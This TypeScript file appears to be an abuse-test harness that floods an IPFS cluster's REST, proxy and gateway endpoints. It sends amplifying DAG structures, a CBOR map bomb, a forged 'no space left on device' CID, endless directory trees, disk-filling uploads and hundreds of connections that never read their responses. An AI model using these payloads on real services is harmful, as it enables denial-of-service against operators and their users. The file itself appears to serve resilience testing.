/**
 * Five hostile tenants and 500 idle gateway readers, until the process is killed. Prints `attacking` when all have started.
 * Its argument is a JSON {@link Targets}.
 */
import { randomBytes } from 'node:crypto'
import { once } from 'node:events'
import { request } from 'node:http'
import { Readable } from 'node:stream'
import { setTimeout as sleep } from 'node:timers/promises'
import { encodeCarHeader, encodeSectionHeader, rawBlock } from '@ipfs-cluster/dag'
import type { Block } from '@ipfs-cluster/dag'
import * as dagPb from '@ipld/dag-pb'
import { UnixFS } from 'ipfs-unixfs'
import { CID } from 'multiformats/cid'
import { identity } from 'multiformats/hashes/identity'

export interface Targets {
  rest: string
  proxy: string
  gateway: string
  tokens: Record<'trees' | 'disk' | 'downloads' | 'records' | 'content', string>
}

const { rest, proxy, gateway, tokens } = JSON.parse(process.argv[2]!) as Targets
const CBOR = 0x71

const inline = (code: number, bytes: Uint8Array): CID => CID.createV1(code, identity.digest(bytes))
const blockOf = (code: number, data: Uint8Array): Block => ({
  cid: CID.createV1(code, rawBlock(data).cid.multihash),
  data
})
const part = (name: string, type = 'application/octet-stream'): string =>
  `--B\r\nContent-Disposition: form-data; name="file"; filename="${name}"\r\nContent-Type: ${type}\r\n\r\n`
const file = (...content: Uint8Array[]): (string | Uint8Array)[] => [part('file'), ...content, '\r\n--B--\r\n']
const car = (...blocks: Block[]): Uint8Array[] => [
  encodeCarHeader([blocks[0]!.cid]),
  ...blocks.flatMap(({ cid, data }) => [encodeSectionHeader(cid.bytes, data.length), data])
]

/** Resolves when the peer has ended the request. With `isIdle`, the response is never read. */
async function send(
  token: string,
  line: string,
  body: Iterable<string | Uint8Array> = [],
  isIdle = false
): Promise<void> {
  const [method, url = ''] = line.split(' ')
  const headers = { authorization: `Bearer ${token}`, 'content-type': 'multipart/form-data; boundary=B' }
  const sent = request(url, { method, headers, ...(isIdle && { agent: false }) }, (response) => {
    response.on('error', () => {})
    if (!isIdle || response.statusCode !== 200) response.resume()
  })
  // A client that does not read misses the end of its connection.
  const timer = setTimeout(() => sent.destroy(), 20_000 + 20_000 * Math.random())
  Readable.from(body).pipe(sent.on('error', () => {}))
  await once(sent, 'close').catch(() => {})
  clearTimeout(timer)
}

/** @param pause - milliseconds between two attempts of one connection */
function repeat(connections: number, pause: number, attempt: (count: number) => Promise<unknown>): void {
  for (let i = 0; i < connections; i++)
    void (async () => {
      for (let count = i; ; count++) await attempt(count).then(() => sleep(pause))
    })()
}

function* endlessTree(depth: number): Generator<string> {
  for (let i = 0; ; i++) yield `${part(`root/${i}${'/a'.repeat(depth)}`, 'application/x-directory')}\r\n`
}

const leaf = rawBlock(randomBytes(65_536))
const parts = [
  ...Array.from({ length: 1000 }, () => leaf.cid),
  ...Array.from({ length: 98_000 }, () => inline(0x55, Buffer.from('A')))
]
const sizes = parts.map((cid) => (cid === leaf.cid ? 65_536n : 1n))
const wide = blockOf(
  dagPb.code,
  dagPb.encode({
    Data: new UnixFS({ type: 'file', blockSizes: sizes }).marshal(),
    Links: parts.map((Hash) => ({ Hash }))
  })
)
await send(tokens.downloads, `POST ${rest}/add?format=car`, file(...car(wide, leaf)))

/** A list of half a million empty maps. */
const bomb = blockOf(CBOR, Buffer.concat([Buffer.from('9a0007a120', 'hex'), Buffer.alloc(500_000, 0xa0)]))
await send(tokens.content, `POST ${rest}/add?format=car`, file(...car(bomb)))
const key = Buffer.from('\x77no space left on device\x01', 'latin1')
const falseFull = inline(CBOR, Buffer.concat([Buffer.of(0xa2), key, key])).toString()
await send(tokens.content, `POST ${rest}/pins/${falseFull}`)

repeat(8, 100, (count) =>
  send(tokens.trees, `POST ${count % 2 ? `${rest}/add` : `${proxy}/add`}`, endlessTree([0, 30, 3500][count % 3]!))
)
repeat(4, 100, (count) =>
  count % 2
    ? send(tokens.disk, `POST ${rest}/add`, file(randomBytes(6e6)))
    : send(tokens.disk, `POST ${proxy}/dag/import`, file(...car(leaf, rawBlock(randomBytes(1e6)))))
)
const root = wide.cid.toString()
const downloads = [
  `GET ${rest}/content/${root}`,
  `GET ${rest}/content/${root}?format=tar`,
  `POST ${proxy}/cat?arg=${root}`,
  `POST ${proxy}/get?arg=${root}`
]
repeat(300, 1000, (count) => send(tokens.downloads, downloads[count % 4]!, [], true))
repeat(4, 100, async () => {
  const [small, large] = [20, 30_000].map((size) => inline(0x55, randomBytes(size)).toString())
  const metadata = { text: randomBytes(7000).toString('hex') }
  const lines = [
    { cid: small, origins: [null] },
    { cid: large },
    { cid: small, metadata },
    ...(Math.random() < 0.5 ? [{ op: 'rm', cid: small }] : [])
  ]
  await send(tokens.records, `POST ${rest}/pins/batch`, [lines.map((line) => JSON.stringify(line)).join('\n')])
  await send(tokens.records, `GET ${rest}/pins?limit=1000`)
})
repeat(1, 1000, () => send(tokens.content, `POST ${rest}/pins/${falseFull}/recover`))
repeat(8, 100, (count) =>
  send(tokens.content, `POST ${proxy}/${['dag/get', 'dag/stat', 'refs'][count % 3]}?arg=${bomb.cid.toString()}`)
)
repeat(500, 1000, (count) =>
  send('', `GET ${gateway}/ipfs/${root}${['', '?format=tar', '?format=car&car-dups=y'][count % 3]}`, [], true)
)
console.log('attacking')
